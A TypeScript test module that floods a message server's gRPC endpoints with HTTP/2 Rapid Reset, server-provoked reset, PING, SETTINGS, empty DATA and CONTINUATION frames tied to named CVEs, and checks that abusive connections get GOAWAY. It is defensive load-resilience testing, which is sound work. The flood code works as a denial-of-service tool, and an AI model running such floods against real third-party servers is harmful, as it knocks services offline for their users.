/**
 * Floods of frames that cost a client nothing: streams that it opens and resets (CVE-2023-44487), streams that it makes
 * the server reset (CVE-2025-8671), PING, SETTINGS, empty DATA and endless CONTINUATION (CVE-2024-27316 and similar).
 * The server closes a connection that exceeds the limits with GOAWAY, and tolerates the others.
 */
import { flag, frame, frameType, grpcHeaders, RawHttp2, settings, uint32 } from './raw-http2.ts';
import { type HostileOrder, paced, Tally, within } from './tally.ts';

/** The rate per endpoint, which makes 10,000 resets in five seconds. */
const resetsPerSecond = 2_000;
const cancel = uint32(8);
const path = '/rustmq.client.ProducerService/ProduceBatch';
/** While input is still unread, a TCP reset may discard the GOAWAY. nghttp2's own limit sends INTERNAL_ERROR. */
const calm = ['GOAWAY ENHANCE_YOUR_CALM', 'GOAWAY INTERNAL_ERROR', 'closed'];
/**
 * A server that is slow to close streams exceeds its concurrent stream limit, which nghttp2 treats as a protocol error.
 */
const calmOrFull = [...calm, 'GOAWAY PROTOCOL_ERROR'];

/** Sends all resets on one connection, and reconnects as soon as it is closed. */
export async function resetsOnOneConnection(order: HostileOrder): Promise<Tally> {
  const tally = new Tally();
  await eachDoor(order, (door, address) => runFlood(tally, resets, door, address, order));
  return tally;
}

/** Keeps each of many connections below the limit. None may be closed, and other clients must be unaffected. */
export async function resetsOnManyConnections(order: HostileOrder): Promise<Tally> {
  const tally = new Tally();
  await eachDoor(order, async (door, address) => {
    const all = await Promise.all(Array.from({ length: 20 }, () => RawHttp2.open(address)));
    await paced({ perSecond: resetsPerSecond, seconds: order.seconds }, (index) => {
      openAndReset(all[index % all.length] as RawHttp2);
      tally.act();
    });
    for (const connection of all) {
      tally.expect(`${door}: 500 resets`, connection.isOpen ? 'connection kept' : connection.ending, [
        'connection kept',
      ]);
      connection.destroy();
    }
  });
  return tally;
}

function openAndReset(connection: RawHttp2): void {
  const id = connection.nextStreamId();
  connection.write(
    frame(frameType.headers, flag.endHeaders, id, grpcHeaders(path)),
    frame(frameType.reset, 0, id, cancel),
  );
}

/** A body that exceeds its content-length is a stream error, so the server must reset the stream. */
function provokeReset(connection: RawHttp2): void {
  const id = connection.nextStreamId();
  connection.write(
    frame(frameType.headers, flag.endHeaders, id, grpcHeaders(path, { 'content-length': '1' })),
    frame(frameType.data, 0, id, Buffer.alloc(3)),
  );
}

interface Flood {
  readonly what: string;
  readonly perSecond: number;
  /** The number of operations that one call of `send` performs. */
  readonly burst: number;
  readonly endings: readonly string[];
  readonly begin?: (connection: RawHttp2) => void;
  /** `index` counts the bursts. */
  readonly send: (connection: RawHttp2, index: number) => void;
}

const resets: Flood = {
  what: 'resets',
  perSecond: resetsPerSecond,
  burst: 100,
  endings: calmOrFull,
  send(connection, index) {
    for (let i = 0; i < this.burst; i++) (index % 2 === 0 ? openAndReset : provokeReset)(connection);
  },
};

/** Repeats one frame, twenty times per write. */
function repeating(one: Buffer): Pick<Flood, 'burst' | 'send'> {
  const frames = Array.from({ length: 20 }, () => one);
  return { burst: frames.length, send: (connection) => connection.write(...frames) };
}

const openStream = (connection: RawHttp2, flags: number): void => {
  const id = connection.nextStreamId();
  if ((flags & flag.endHeaders) === 0) connection.acksSettings = false;
  connection.write(frame(frameType.headers, flags, id, grpcHeaders('/rustmq.client.ProducerService/ProduceStream')));
};

const floods: readonly Flood[] = [
  { what: 'PING', perSecond: 4_000, endings: calm, ...repeating(frame(frameType.ping, 0, 0, Buffer.alloc(8))) },
  { what: 'SETTINGS', perSecond: 1_000, endings: calm, ...repeating(settings(4, 65_535)) },
  {
    what: 'empty DATA',
    perSecond: 1_000,
    endings: ['closed', 'GOAWAY INTERNAL_ERROR', 'GOAWAY PROTOCOL_ERROR', 'GOAWAY ENHANCE_YOUR_CALM'],
    begin: (connection) => openStream(connection, flag.endHeaders),
    ...repeating(frame(frameType.data, 0, 1)),
  },
  {
    what: 'CONTINUATION',
    perSecond: 1_000,
    endings: ['closed', 'GOAWAY INTERNAL_ERROR', 'GOAWAY PROTOCOL_ERROR', 'GOAWAY ENHANCE_YOUR_CALM'],
    begin: (connection) => openStream(connection, 0),
    ...repeating(frame(frameType.continuation, 0, 1, Buffer.from([0, 1, 0x78, 1, 0x79]))),
  },
];

export async function frameFloods(order: HostileOrder): Promise<Tally> {
  const tally = new Tally();
  const each = floods.map((flood) => eachDoor(order, (door, address) => runFlood(tally, flood, door, address, order)));
  await Promise.all(each);
  return tally;
}

async function runFlood(
  tally: Tally,
  flood: Flood,
  door: string,
  address: string,
  { seconds }: HostileOrder,
): Promise<void> {
  const open = async (): Promise<RawHttp2> => {
    const connection = await RawHttp2.open(address);
    flood.begin?.(connection);
    return connection;
  };
  let connection = await open();
  let isBorne = true;
  const reopen = async (): Promise<void> => {
    isBorne = false;
    await within(connection.closed, 1_000);
    tally.expect(`${door}: a flood of ${flood.what}`, connection.ending, flood.endings);
    connection.destroy();
    connection = await open();
  };
  // `send` is synchronous. Otherwise `paced` would skip late bursts, and the rest might stay within the server's limit.
  const send = (index: number): void => {
    flood.send(connection, index);
    tally.act(flood.burst);
  };
  const pace = { perSecond: flood.perSecond / flood.burst, seconds, underWayMax: 1 };
  await paced(pace, (index) => (connection.isOpen ? send(index) : reopen().then(() => send(index))));
  if (isBorne) tally.complain(`${door}: a flood of ${flood.what} was borne`);
  connection.destroy();
}

async function eachDoor({ doors }: HostileOrder, run: (door: string, address: string) => Promise<void>): Promise<void> {
  await Promise.all(Object.entries(doors).map(([door, address]) => run(door, address)));
}
